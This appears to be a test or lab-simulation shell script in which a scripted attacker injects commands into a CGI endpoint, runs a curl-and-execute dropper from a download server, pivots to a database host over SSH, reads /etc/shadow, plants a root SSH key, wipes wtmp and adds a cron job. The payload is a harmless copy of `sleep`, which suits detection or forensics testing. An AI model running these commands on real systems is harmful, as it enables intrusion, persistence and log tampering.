# An attacker injects commands into web-1's CGI script, downloads and runs a payload, pivots to db-1
# with the web server's key, and installs a cron job. The payload is a copy of `sleep`.

inject() { # inject COMMAND
  outside curl --silent --show-error --fail --interface "${clients[C]}" --data-binary "nobody; $1" \
    "http://${host_addresses['web-1']}/cgi-bin/lookup"
}
pivot() { inject "ssh -n deploy@db-1 '$1'"; } # pivot COMMAND

dropper_command() { # dropper_command PATH
  echo "curl -s -o $1 http://$download_server/update; chmod +x $1; $1 0"
}

inject 'id; uname -a'
inject "$(dropper_command /tmp/update)"

pivot 'sudo grep -c : /etc/shadow'
pivot 'echo ssh-ed25519 not-a-key | sudo tee -a /root/.ssh/authorized_keys'
pivot "$(dropper_command /dev/shm/update)"
pivot 'sudo tee /var/log/wtmp </dev/null'

job=$(dropper_command /var/tmp/update)
inject "echo '@yearly $job' | crontab -"
cron web-1 www-data "$job"
cron web-1 www-data "$job"

# logind deletes a user's files in /dev/shm shortly after the last logout.
expect test ! -e "$(host_root db-1)/dev/shm/update"
